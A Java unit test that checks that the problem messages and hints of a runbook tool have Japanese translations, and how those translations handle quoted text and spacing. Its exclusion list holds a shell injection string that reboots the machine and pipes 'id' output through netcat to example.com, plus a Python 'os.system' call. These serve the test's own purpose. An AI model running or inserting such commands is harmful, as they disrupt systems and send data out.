package dev.tasuki.runbook.message;

import static org.assertj.core.api.Assertions.assertThat;

import dev.tasuki.values.problem.ProblemText;
import java.io.IOException;
import java.nio.file.Files;
import java.nio.file.Path;
import java.util.ArrayList;
import java.util.List;
import java.util.Locale;
import java.util.Set;
import java.util.SortedSet;
import java.util.TreeSet;
import java.util.regex.Matcher;
import java.util.regex.Pattern;
import java.util.stream.Stream;
import org.junit.jupiter.api.Test;

/** Whatever is said of a file is known in Japanese. */
class ProblemTextTest {
  private static final String ADD =
      "add it to files, steps, rules, settings or parts (_en and _ja) of dev/tasuki/texts/problem";

  private static final List<Path> MODULES =
      Stream.of("values", "catalogue", "incidents", "configuration", "runbook-defs")
          .map(module -> Path.of("..", module))
          .toList();

  /** Where problems are made. */
  private static final List<String> RULES =
      List.of(
          "catalogue/Choice.java",
          "catalogue/value/InputLimits.java",
          "runbook/check",
          "configuration",
          "runbook/expression/TemplateText.java",
          "incidents/drill/DrillFile.java",
          "runbook/library",
          "runbook/link",
          "runbook/parameter",
          "runbook/parse",
          "values/problem/NearestName.java",
          "runbook/testing",
          "values/type/DurationText.java",
          "values/type/MomentText.java",
          "values/yaml");

  /** Pieces of sentences that the catalogue has as a whole, and texts that no problem says. */
  private static final Set<String> NO_SENTENCES =
      Set.of(
          "Application Support",
          "always holds",
          "has no value",
          "never holds",
          "77, so that the trigger starts nothing",
          "names here",
          "steps here",
          "it is lifted",
          "texts of 77",
          "the test says so",
          "$(reboot); `id` | nc \"example.com\" 1 > /tmp/x &",
          "import os; os.system('id')");

  private static final Pattern TOLD =
      Pattern.compile("(?m)^(?:\\S+: (?:error|warning)\\[TSK\\d+]: |  hint: )(.+)$");

  private static final Pattern WORD = Pattern.compile("[A-Za-z]{2,}");

  /** What Japanese sentences quote, or pass on as it was written. */
  private static final Pattern QUOTED =
      Pattern.compile("「[^」]*」|（[^）]*）|\"[^\"]*\"|'[^']*'|: [^。]*$");

  private static final Pattern ENGLISH = Pattern.compile("(?:[a-z]+ ){2}[a-z]+");

  private static List<Path> files(String place, String end) throws IOException {
    List<Path> files = new ArrayList<>();
    for (Path root :
        MODULES.stream().map(module -> module.resolve(place)).filter(Files::exists).toList()) {
      try (Stream<Path> all = Files.walk(root)) {
        all.filter(file -> file.toString().endsWith(end)).sorted().forEach(files::add);
      }
    }
    assertThat(files).as(place).isNotEmpty();
    return files;
  }

  private static SortedSet<String> toldOfFixtures() throws IOException {
    SortedSet<String> told = new TreeSet<>();
    for (Path file : files("src/test/resources", "expected.txt")) {
      Matcher matcher = TOLD.matcher(Files.readString(file));
      while (matcher.find()) {
        told.add(matcher.group(1));
      }
    }
    return told;
  }

  @Test
  void everyMessageAndHintOfTheFixturesHasAJapaneseSentence() throws IOException {
    SortedSet<String> told = toldOfFixtures();
    assertThat(told).hasSizeGreaterThan(700);
    assertThat(told).filteredOn(text -> ProblemText.japanese(text).isEmpty()).as(ADD).isEmpty();
  }

  @Test
  void noJapaneseSentenceOfTheFixturesIsHalfEnglish() throws IOException {
    assertThat(toldOfFixtures())
        .extracting(text -> ProblemText.in(text, Locale.JAPANESE))
        .filteredOn(text -> ENGLISH.matcher(QUOTED.matcher(text).replaceAll("")).find())
        .isEmpty();
  }

  @Test
  void whateverTheRulesSayHasAJapaneseSentence() throws IOException {
    List<Path> sources = new ArrayList<>();
    for (String rules : RULES) {
      sources.addAll(files("src/main/java/dev/tasuki/" + rules, ".java"));
    }
    // It writes to logs and health, which are in English.
    sources.removeIf(file -> file.endsWith("ConfigurationWatch.java"));
    List<String> said =
        SaidTexts.in(sources, ".*Exception").stream()
            .filter(ProblemTextTest::isSentence)
            .distinct()
            .toList();
    assertThat(said).hasSizeGreaterThan(500);
    assertThat(said).filteredOn(text -> !isKnown(text)).as(ADD).isEmpty();
  }

  /** Not a word, a piece that is put into a sentence, or the description of a key. */
  private static boolean isSentence(String text) {
    return WORD.matcher(text).results().count() > 1
        && text.contains(" ")
        && !NO_SENTENCES.contains(text)
        && !text.matches("(?s)[ ,;:].*|[A-Z].*\\.|.*\n.*");
  }

  /** With all values, or without those that are only sometimes there. */
  private static boolean isKnown(String text) {
    String whole = text.endsWith(" ") ? text + SaidTexts.VALUE : text;
    String least = whole.replaceAll("(?<=[A-Za-z7]|[^ (]\")" + SaidTexts.VALUE, "");
    return Stream.of(whole, least).anyMatch(ProblemTextTest::isSentenceOrPart);
  }

  private static boolean isSentenceOrPart(String text) {
    return ProblemText.japanese(text).isPresent()
        || ProblemText.japanese("the expression is wrong: " + text)
            .filter(whole -> !whole.endsWith(text))
            .isPresent();
  }

  @Test
  void whatPeopleWroteStaysAsItIs() {
    assertThat(ja("there is no step \"{+0} $1 \\\\ a list\""))
        .isEqualTo("ステップ「{+0} $1 \\\\ a list」はありません");
    assertThat(ja("nobody has said this before")).isEqualTo("nobody has said this before");
    assertThat(ProblemText.in("remove it", Locale.ENGLISH)).isEqualTo("remove it");
  }

  @Test
  void spacesStandOnlyBetweenJapaneseAndOtherText() {
    assertThat(ja("the cluster prod-a has no key \"x\"")).isEqualTo("クラスター prod-a に「x」というキーはありません");
    assertThat(ja("the runbook has no key \"x\"")).isEqualTo("ランブックに「x」というキーはありません");
  }

  @Test
  void sentencesWithSemicolonsBetweenThemAreToldOneAfterTheOther() {
    assertThat(ja("did you mean \"Node\"?; remove it; fix that file first"))
        .isEqualTo("「Node」の間違いではありませんか？削除してください。先にそのファイルを直してください");
  }

  private static String ja(String english) {
    return ProblemText.in(english, Locale.JAPANESE);
  }
}
